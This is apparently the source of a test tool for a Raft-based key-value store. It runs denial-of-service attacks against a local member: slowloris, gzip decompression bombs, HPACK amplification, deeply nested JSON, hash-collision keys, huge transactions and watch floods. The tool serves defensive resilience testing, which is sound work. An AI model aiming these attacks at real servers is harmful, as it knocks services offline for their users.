"""The attacks on a local member. Each runs in its own process, limited to a share of a core.

    python -m tests.tools.attack.attacks NAME PORT SECONDS SHARE CONNECTIONS

The process prints a line when it is ready, starts when it reads a line, and finally prints its statistics.
"""

import asyncio
import gzip
import itertools
import json
import sys
from collections.abc import AsyncGenerator, Awaitable, Callable, Iterable, Iterator
from contextlib import asynccontextmanager, suppress
from dataclasses import dataclass
from resource import RLIMIT_NOFILE, getrlimit, setrlimit
from socket import SO_LINGER, SOL_SOCKET
from struct import pack
from typing import Final, TypeAlias

from raftkv.schema import protobuf
from raftkv.schema.kv import PutRequest, RangeRequest, RequestOp, SortTarget, TxnRequest
from raftkv.schema.watch import WatchCancelRequest, WatchCreateRequest, WatchRequest
from raftkv.server.api.grpc.frames import (
    CONNECTION,
    FRAME_HEADER_BYTES,
    MAX_WINDOW,
    PREFACE,
    Flag,
    FrameType,
    Setting,
    frame,
    header,
    read_frame_header,
    settings,
    window_update,
)
from raftkv.server.api.grpc.message_reader import prefix
from raftkv.server.api.grpc.stream import STREAM_WINDOW
from tests.tools.attack.honest import post, text
from tests.tools.attack.pace import Pace, burn

HOST: Final = "127.0.0.1"
DEFAULT_CONNECTIONS: Final = 32
"""Default number of connections of an attack."""

KIB: Final = 1024
MIB: Final = 1024 * KIB
PIECE: Final = bytes(64 * KIB)
WATCHES: Final = 100_000
WATCHES_PER_FRAME: Final = 500
LARGEST_FRAME: Final = 16 * KIB

Attack: TypeAlias = Callable[["Target"], Awaitable[None]]
Connection: TypeAlias = tuple[asyncio.StreamReader, asyncio.StreamWriter]


@dataclass
class Target:
    """The member's port, the attacker's pacing, and the allowed and the already opened connections."""

    port: int
    pace: Pace
    connections: int
    open: list[Connection]
    watching: "Watching | None" = None

    @asynccontextmanager
    async def connect(self) -> AsyncGenerator[Connection, None]:
        """Connect, and close with a reset so that the local port does not stay in TIME_WAIT."""
        reader, writer = self.open.pop() if self.open else await asyncio.open_connection(HOST, self.port)
        writer.get_extra_info("socket").setsockopt(SOL_SOCKET, SO_LINGER, pack("ii", 1, 0))
        try:
            yield reader, writer
        finally:
            writer.transport.abort()


async def repeat(attack: Attack, target: Target) -> None:
    """Repeat an attack whenever the member closes the connection."""
    while True:
        with suppress(OSError, asyncio.IncompleteReadError, asyncio.LimitOverrunError):
            await attack(target)
        await target.pace.keep()


async def together(attack: Attack, target: Target, count: int = DEFAULT_CONNECTIONS) -> None:
    """Attack over many connections."""
    async with asyncio.TaskGroup() as group:
        for _ in range(count):
            group.create_task(repeat(attack, target))


async def drop_answers(reader: asyncio.StreamReader) -> None:
    """Read and discard data until the member closes the connection."""
    with suppress(OSError):
        while await reader.read(MIB):
            pass


# -------------------------------------------------------------------- connections


async def slowloris(target: Target) -> None:
    """Keep an unfinished request on each of many connections, adding one byte per second."""

    async def crawl(target: Target) -> None:
        async with target.connect() as (reader, writer):
            writer.write(b"POST /v3/kv/range HTTP/1.1\r\nX-")
            while not reader.at_eof():
                writer.write(b"a")
                await target.pace.sent()
                await asyncio.sleep(1)

    await together(crawl, target, len(target.open))


async def silent(target: Target) -> None:
    """Send one byte on each of very many connections, and nothing more."""

    async def begin(target: Target) -> None:
        async with target.connect() as (reader, writer):
            writer.write(b"P")  # could start POST or the HTTP/2 preface
            await target.pace.sent()
            await drop_answers(reader)

    await together(begin, target, target.connections)


async def connects(target: Target) -> None:
    """Open connections and reset them immediately."""

    async def connect(target: Target) -> None:
        async with target.connect():
            await target.pace.sent()

    await together(connect, target)


# -------------------------------------------------------------------- bodies


async def body(target: Target) -> None:
    """Send bodies of one gigabyte, alternately with a Content-Length and chunked."""
    turns = itertools.count()

    async def send(target: Target) -> None:
        is_told = next(turns) % 2
        length = f"Content-Length: {KIB * MIB}" if is_told else "Transfer-Encoding: chunked"
        piece = PIECE if is_told else b"%x\r\n%b\r\n" % (len(PIECE), PIECE)
        async with target.connect() as (_, writer):
            writer.write(f"POST /v3/kv/put HTTP/1.1\r\nHost: {HOST}\r\n{length}\r\n\r\n".encode())
            for _ in range(KIB * MIB // len(PIECE)):
                writer.write(piece)
                await writer.drain()
                await target.pace.sent()

    await together(send, target)


async def calls(target: Target, requests: Iterator[bytes]) -> None:
    """Send HTTP/1.1 requests, one at a time on each connection."""

    async def call(target: Target) -> None:
        async with target.connect() as (reader, writer):
            while True:
                writer.write(next(requests))
                await writer.drain()
                await target.pace.sent()
                head = (await reader.readuntil(b"\r\n\r\n")).lower()
                if b"chunked" in head:
                    while (await reader.readuntil(b"\r\n")) != b"0\r\n":
                        await reader.readuntil(b"\r\n")
                    await reader.readexactly(2)
                else:
                    await reader.readexactly(int(head.partition(b"content-length: ")[2].split()[0]))

    await together(call, target)


def deep_json() -> list[bytes]:
    """Return deeply nested JSON, complete and truncated, from accepted depths to the largest that fits."""
    shapes = [
        opening * levels + b"1" * is_ended + closing * levels * is_ended
        for opening, closing in ((b"[", b"]"), (b'{"a":', b"}"), (b'{"success":[{"requestTxn":', b"}]}"))
        for levels in (900, 6000, 60_000)
        for is_ended in (False, True)
    ]
    return [post("/v3/kv/txn", b'{"compare":' + shape + b"}") for shape in shapes]


def colliding_names(count: int) -> list[str]:
    """Return distinct names that collide under a common unkeyed hash, for which "Aa" equals "BB"."""
    bits = count.bit_length()
    return ["".join("BB" if number >> bit & 1 else "Aa" for bit in range(bits)) for number in range(count)]


def hashes() -> list[bytes]:
    """Return requests whose JSON field names, or whose keys, collide under an unkeyed hash."""
    names = json.dumps(dict.fromkeys(colliding_names(19_000), 1)).encode()
    puts = [{"requestPut": {"key": text(name.encode())}} for name in colliding_names(128)]
    txn = json.dumps({"success": puts}).encode()
    return [post("/v3/kv/range", names), post("/v3/kv/txn", txn)]


# -------------------------------------------------------------------- HTTP/2


def grpc_head(path: str, *more: bytes) -> bytes:
    """Return the uncompressed header block of a gRPC call."""
    usual = {
        ":method": "POST",
        ":scheme": "http",
        ":path": path,
        ":authority": HOST,
        "content-type": "application/grpc",
        "te": "trailers",
    }
    return b"".join((*(header(name, value) for name, value in usual.items()), *more))


def hello() -> bytes:
    """Return an HTTP/2 client's preface, with the largest flow-control windows."""
    most = settings({Setting.INITIAL_WINDOW_SIZE: MAX_WINDOW})
    return PREFACE + most + window_update(CONNECTION, MAX_WINDOW - 65_535)


async def grpc_calls(target: Target, head: bytes, messages: Iterator[bytes]) -> None:
    """Pipeline gRPC calls and discard the responses."""

    async def call(target: Target) -> None:
        async with target.connect() as (reader, writer), asyncio.TaskGroup() as group:
            dropping = group.create_task(drop_answers(reader))
            writer.write(hello())
            for stream in range(1, MAX_WINDOW, 2):
                if dropping.done():
                    return
                message = next(messages)
                writer.write(frame(FrameType.HEADERS, Flag.END_HEADERS, stream, head))
                for start in range(0, len(message), LARGEST_FRAME):
                    piece = message[start : start + LARGEST_FRAME]
                    flags = Flag.END_STREAM * (start + LARGEST_FRAME >= len(message))
                    writer.write(frame(FrameType.DATA, flags, stream, piece))
                await writer.drain()
                await target.pace.sent()

    await together(call, target)


def bomb() -> bytes:
    """Return a message of 64 KB that is 64 MB when it is decompressed."""
    packed = gzip.compress(bytes(64 * MIB), 9)
    return b"\1" + prefix(len(packed))[1:] + packed


def small_bomb() -> bytes:
    """Return a compressed put that fits the message limit, but whose value is slightly too large."""
    packed = gzip.compress(protobuf.encode(PutRequest(key=b"bomb", value=bytes(2_000_000))), 9)
    return b"\1" + prefix(len(packed))[1:] + packed


async def hpack(target: Target) -> None:
    """Put a header of 4,000 bytes in the HPACK table, then refer to it 16,000 times with one byte each."""
    remembered = b"\x40\x01a" + b"\x7f" + bytes((3900 - 127 & 127 | 128, 3900 - 127 >> 7)) + b"b" * 3900
    first = frame(FrameType.HEADERS, Flag.END_HEADERS | Flag.END_STREAM, 1, grpc_head("/a/b") + remembered)
    second = frame(FrameType.HEADERS, Flag.END_HEADERS | Flag.END_STREAM, 3, b"\xbe" * 16_000)

    async def send(target: Target) -> None:
        async with target.connect() as (reader, writer):
            writer.write(hello() + first + second)
            await target.pace.sent()
            await drop_answers(reader)

    await together(send, target)


_CREATE: Final = protobuf.encode(WatchRequest(create_request=WatchCreateRequest(key=b"\0", range_end=b"\0")))
WATCH_ALL: Final = prefix(len(_CREATE)) + _CREATE


class Watching:
    """A gRPC stream of watches on all keys, whose responses are discarded."""

    def __init__(self, connection: Connection) -> None:
        self._reader, self._writer = connection
        self._window = STREAM_WINDOW
        self._room = asyncio.Event()
        self._cancelled = 0
        self._taken = 0  # bytes
        head = grpc_head("/etcdserverpb.Watch/Watch")
        self._writer.write(hello() + frame(FrameType.HEADERS, Flag.END_HEADERS, 1, head))
        self._reading = asyncio.create_task(self._read())

    async def begin(self, pace: Pace) -> None:
        """Create watches until the member has consumed ``WATCHES`` requests.

        Raises OSError if it disconnects.
        """
        while self._taken < WATCHES * len(WATCH_ALL):
            await self._send(WATCH_ALL * WATCHES_PER_FRAME)
            await pace.sent(WATCHES_PER_FRAME)

    async def go_on(self, pace: Pace) -> None:
        """Keep replacing one watch with another. Raises OSError if the member disconnects."""
        while True:
            cancel = protobuf.encode(WatchRequest(cancel_request=WatchCancelRequest(self._cancelled)))
            self._cancelled += 1
            await self._send(prefix(len(cancel)) + cancel + WATCH_ALL)
            await pace.sent()

    async def _send(self, data: bytes) -> None:
        while self._window < len(data):
            self._room.clear()
            await self._room.wait()
            if self._reading.done():
                raise ConnectionResetError
        self._window -= len(data)
        self._writer.write(frame(FrameType.DATA, 0, 1, data))

    async def _read(self) -> None:
        with suppress(OSError, asyncio.IncompleteReadError):
            while True:
                length, kind, _, stream = read_frame_header(
                    await self._reader.readexactly(FRAME_HEADER_BYTES), 0
                )
                payload = await self._reader.readexactly(length)
                if kind == FrameType.WINDOW_UPDATE and stream == 1:
                    self._window += int.from_bytes(payload)
                    self._taken += int.from_bytes(payload)
                    self._room.set()
        self._window = 0
        self._room.set()


async def watches(target: Target) -> None:
    """Create 100,000 watches of all keys on one stream, then cancel one for each new one."""
    while True:
        with suppress(OSError):
            if target.watching is None:
                target.watching = Watching(await asyncio.open_connection(HOST, target.port))
                await target.watching.begin(target.pace)
            await target.watching.go_on(target.pace)
        target.watching = None


# -------------------------------------------------------------------- requests


def ranges() -> list[bytes]:
    """Return ranges over all keys: plain, sorted by value, count only, and sorted with a limit."""
    everything = {"key": text(b"\0"), "rangeEnd": text(b"\0")}
    kinds: tuple[dict[str, object], ...] = (
        {},
        {"sortTarget": "VALUE", "sortOrder": "DESCEND"},
        {"countOnly": True},
        {"limit": "1", "sortTarget": "MOD"},
    )
    return [post("/v3/kv/range", json.dumps({**everything, **kind}).encode()) for kind in kinds]


def huge_txns() -> list[bytes]:
    """Return a txn with many nested operations, and one that writes a key and counts all keys 127 times."""
    nested = TxnRequest(success=[RequestOp(request_range=RangeRequest(b"a"))] * 60)
    put = RequestOp(request_put=PutRequest(b"huge", b"1"))
    wide = TxnRequest(success=[put, *[RequestOp(request_txn=nested)] * 60])
    read = RangeRequest(b"\0", b"\0", sort_target=SortTarget.VALUE, count_only=True)
    reading = TxnRequest(success=[put, *[RequestOp(request_range=read)] * 127])
    return [prefix(len(message)) + message for message in map(protobuf.encode, (wide, reading))]


def grpc_flood(method: str, *messages: bytes, more: bytes = b"") -> Attack:
    """Return an attack that floods a method of the KV service."""
    head, turns = grpc_head(f"/etcdserverpb.KV/{method}", more), itertools.cycle(messages)
    return lambda target: grpc_calls(target, head, turns)


def json_flood(requests: Iterable[bytes]) -> Attack:
    """Return an attack that floods the JSON gateway."""
    turns = itertools.cycle(requests)
    return lambda target: calls(target, turns)


PREPARE: Final[dict[str, Callable[[], Attack]]] = {
    "slowloris": lambda: slowloris,
    "silent": lambda: silent,
    "connects": lambda: connects,
    "body": lambda: body,
    "gzip": lambda: grpc_flood("Put", bomb(), small_bomb(), more=header("grpc-encoding", "gzip")),
    "hpack": lambda: hpack,
    "json": lambda: json_flood(deep_json()),
    "hashes": lambda: json_flood(hashes()),
    "txns": lambda: grpc_flood("Txn", *huge_txns()),
    "watches": lambda: watches,
    "watching": lambda: watches,
    "ranges": lambda: json_flood(ranges()),
    "nothing": lambda: lambda target: burn(target.pace),
}
"""Name -> a function that prepares the attack. ``nothing`` only burns its CPU share, as the baseline."""


async def attack(name: str, port: int, seconds: float, share: float, connections: int) -> None:
    """Prepare, wait for a line of input, then attack. Returns early if the parent has exited."""
    begin = PREPARE[name]()
    many = connections if begin in (slowloris, silent) else 0
    opened = [await asyncio.open_connection(HOST, port) for _ in range(many)]
    target = Target(port, Pace(share), connections, opened)
    if name == "watching":
        target.watching = Watching(await asyncio.open_connection(HOST, port))
        await target.watching.begin(Pace(1.0))
    sys.stdout.write("ready\n")
    sys.stdout.flush()
    if not sys.stdin.readline():
        return
    target.pace.restart()
    with suppress(TimeoutError):
        async with asyncio.timeout(seconds):
            await begin(target)
    target.pace.report()


def main() -> None:
    name, port, seconds, share, connections = sys.argv[1:]
    _, most = getrlimit(RLIMIT_NOFILE)
    setrlimit(RLIMIT_NOFILE, (most, most))
    asyncio.run(attack(name, int(port), float(seconds), float(share), int(connections)))


if __name__ == "__main__":
    main()
